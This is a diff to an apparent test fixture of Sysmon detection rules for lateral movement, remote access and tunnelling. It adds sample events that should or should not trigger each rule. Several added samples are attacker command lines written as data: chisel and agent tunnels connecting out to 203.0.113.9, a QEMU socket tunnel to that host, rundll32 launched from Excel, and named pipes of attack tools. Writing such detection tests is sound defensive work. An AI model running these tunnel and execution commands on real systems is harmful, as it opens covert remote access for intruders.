@@ -26,6 +26,15 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\ipconfig.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
        CommandLine: ipconfig}
+- rule: Interactive shell opened through PsExec
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
+       CommandLine: '"cmd" '}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\PSEXESVC.exe',
+       CommandLine: 'cmd /c gpupdate'}
 - rule: Named pipe of Cobalt Strike or another attack tool
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
@@ -38,6 +47,19 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
        Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
        PipeName: '\mojo.1234.5678.999'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
+       Image: 'C:\Tools\a.exe', PipeName: '\PAExec-1234-WS1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
+       Image: 'C:\Tools\a.exe', PipeName: '\dserver'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
+       Image: 'C:\Tools\a.exe', PipeName: '\RemCom_communicaton'}
+- rule: Named pipe with a name that attack tools also use
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
+       Image: 'C:\Tools\a.exe', PipeName: '\RemCom_communicaton'}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
+       Image: 'C:\Tools\a.exe', PipeName: '\dserver'}
 - rule: PsExec named pipe created
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 17, Computer: ws1.example,
@@ -58,6 +80,11 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: wmic os get caption}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell Invoke-CimMethod -ComputerName ws2 -ClassName SMS_Client -MethodName
+         TriggerSchedule'}
 - rule: WMIC used against a remote host
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -102,11 +129,21 @@
        CommandLine: 'cmd /c calc & rem SHCreateLocalServerRunDll',
        ParentImage: 'C:\Windows\System32\mmc.exe',
        ParentCommandLine: 'C:\Windows\system32\mmc.exe -Embedding'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe',
+       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
+       CommandLine: 'rundll32.exe C:\Users\Public\a.dll,Start',
+       ParentCommandLine: 'EXCEL.EXE /automation -Embedding'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd,
        ParentImage: 'C:\Windows\System32\mmc.exe',
        ParentCommandLine: '"C:\Windows\system32\mmc.exe" compmgmt.msc'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe',
+       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
+       CommandLine: 'rundll32.exe shell32.dll,OpenAs_RunDLL C:\Users\ann\a.xyz',
+       ParentCommandLine: 'OUTLOOK.EXE -Embedding'}
 - rule: MMC spawned a shell
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -115,9 +152,15 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
        ParentImage: 'C:\Windows\System32\mmc.exe', CommandLine: 'powershell -c calc & rem SQL'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\mmc.exe',
+       CommandLine: 'rundll32.exe a.dll,Start'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\eventvwr.exe', ParentImage: 'C:\Windows\System32\mmc.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\mmc.exe',
+       CommandLine: 'rundll32.exe dsquery.dll,OpenQueryWindow'}
 - rule: Administrative share mapped or written from the command line
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -225,6 +268,9 @@
        EventType: CreateKey, Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services\Shadow',
        User: 'NT AUTHORITY\SYSTEM'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
+       EventType: CreateKey, Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\SOFTWARE\Policies\Microsoft\Windows NT\Terminal Services'}
 - rule: RDP enabled or weakened in the registry
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -256,6 +302,10 @@
        Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
        TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
        Details: 'DWORD (0x00000000)', User: 'NT AUTHORITY\SYSTEM'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
+       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
+       TargetObject: 'HKLM\System\CurrentControlSet\Control\Terminal Server\fDenyTSConnections',
+       Details: 'DWORD (0x00000000)'}
 - rule: RDP file opened from an email or download
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -263,6 +313,20 @@
        ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
        CommandLine: 'mstsc.exe
          "C:\Users\ann\AppData\Local\Microsoft\Windows\INetCache\Content.Outlook\A\a.rdp"'}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: 'mstsc.exe /v:srv1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\mstsc.exe',
+       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
+       CommandLine: 'mstsc.exe C:\Users\ann\Downloads\vm1.rdp'}
+- rule: RDP file opened from a browser or temporary directory
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\mstsc.exe',
+       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
+       CommandLine: 'mstsc.exe C:\Users\ann\Downloads\vm1.rdp'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
@@ -288,6 +352,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\OpenSSH\ssh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'ssh ann@srv1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\scp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'scp -o StrictHostKeyChecking=no -r site web1:/srv'}
 - rule: Port proxy configured in the registry
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
@@ -310,10 +377,19 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Users\Public\openssl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'chisel.exe client 203.0.113.9:8080 R:socks'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\agent.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'agent.exe -connect 203.0.113.9:11601 -ignore-cert'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\OpenSSH\ssh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'ssh ann@srv1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\openssl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'openssl s_client -connect a.example:443'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c npm config set _authToken abc'}
 - rule: Remote access software executed
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -332,14 +408,33 @@
        Image: 'C:\a\AnyDesk.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'AnyDesk.exe --install "C:\a" --start-with-win --silent'}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
-       Image: 'C:\Windows\System32\cmd.exe',
-       ParentImage: 'C:\Program Files (x86)\ScreenConnect Client
-         (1)\ScreenConnect.ClientService.exe',
-       CommandLine: cmd /c whoami}
+       Image: 'C:\Users\ann\Downloads\AnyDesk.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'AnyDesk.exe --silent'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Program Files (x86)\AnyDesk\AnyDesk.exe',
        ParentImage: 'C:\Windows\explorer.exe', CommandLine: AnyDesk.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Program Files (x86)\ScreenConnect Client (1)\ScreenConnect.ClientService.exe',
+       ParentImage: 'C:\Windows\System32\services.exe',
+       CommandLine: 'ScreenConnect.ClientService.exe "?e=Access&y=Guest&h=a.example"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Users\ann\Downloads\AnyDesk.exe', ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: AnyDesk.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       ParentImage: 'C:\Program Files (x86)\ScreenConnect Client
+         (1)\ScreenConnect.ClientService.exe', CommandLine: 'cmd /c run.cmd'}
+- rule: Remote access software spawned a shell
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       ParentImage: 'C:\Program Files (x86)\ScreenConnect Client
+         (1)\ScreenConnect.ClientService.exe', CommandLine: 'cmd /c whoami'}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
+       CommandLine: 'cmd /c whoami'}
 - rule: Remote access software files created
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
@@ -371,6 +466,18 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
        Image: 'C:\Windows\System32\mstsc.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
        DestinationPort: 3389}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
+       Image: 'C:\Users\ann\AppData\Local\Temp\setup.exe', Initiated: 'true',
+       DestinationIp: '10.1.1.1', DestinationPort: 389}
+- rule: RPC or LDAP connection from a temporary or data directory
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
+       Image: 'C:\Users\ann\AppData\Local\Temp\setup.exe', Initiated: 'true',
+       DestinationIp: '10.1.1.1', DestinationPort: 135}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
+       Image: 'C:\Windows\System32\lsass.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
+       DestinationPort: 389}
 - rule: Connection to a common C2 port or abused web service
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
@@ -383,6 +490,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
        Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe', Initiated: 'true',
        DestinationIp: '203.0.113.9', DestinationPort: 443, DestinationHostname: discord.com}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe', Initiated: 'true',
+       DestinationIp: '10.1.1.1', DestinationPort: 8531}
 - rule: Tor or I2P executed
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
@@ -444,6 +554,18 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Program Files\Oracle\VirtualBox\VirtualBox.exe',
        ParentImage: 'C:\Windows\explorer.exe', CommandLine: VirtualBox.exe}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Program Files\Oracle\VirtualBox\VBoxManage.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'VBoxManage list vms'}
+- rule: QEMU used as a network tunnel
+  fires:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\qemu-system-i386.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'qemu-system-i386 -m 1M -netdev socket,id=s,connect=203.0.113.9:443 -nographic'}
+  quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Tools\qemu-system-i386.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'qemu-system-i386 -netdev socket,id=s,connect=127.0.0.1:1234'}
 - rule: OpenSSH server installed or started on Windows
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
